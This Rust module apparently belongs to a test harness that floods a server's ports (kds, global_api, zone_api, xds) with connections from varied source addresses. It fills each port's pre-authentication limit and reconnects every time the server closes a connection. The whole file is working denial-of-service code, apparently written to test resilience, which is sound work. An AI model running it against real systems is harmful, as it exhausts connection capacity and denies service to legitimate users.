//! Fills the pre-authentication limit of every port, and reconnects whenever the server closes a
//! connection.

use std::time::Duration;

use tokio::sync::mpsc;

use super::HeldConnections;
use crate::raw_client::Port;
use crate::targets::Targets;

/// Delay before reconnecting. Most clients are connected at any moment, so the attack uses up
/// permits rather than CPU time.
const RECONNECT_DELAY: Duration = Duration::from_millis(500);

pub(super) async fn run(targets: &Targets, count: usize) -> HeldConnections {
    let ports = [
        &targets.kds,
        &targets.global_api,
        &targets.zone_api,
        &targets.xds,
    ];
    let mut held = HeldConnections::default();
    let (attempted, mut attempts) = mpsc::channel(count);
    for number in 0..count {
        let port =
            ports[number % ports.len()].with_source(targets.attacker_address(number / ports.len()));
        held.reconnecting
            .spawn(reconnect_loop(port, attempted.clone()));
    }
    drop(attempted);
    for _ in 0..count {
        attempts.recv().await;
    }
    held
}

async fn reconnect_loop(port: Port, attempted: mpsc::Sender<()>) {
    let mut first = Some(attempted);
    loop {
        let connection = port.connect().await;
        if let Some(attempted) = first.take() {
            // The receiver is dropped once the attack is over.
            let _ = attempted.send(()).await;
        }
        if let Ok(mut connection) = connection {
            connection.wait_closed().await;
        }
        tokio::time::sleep(RECONNECT_DELAY).await;
    }
}
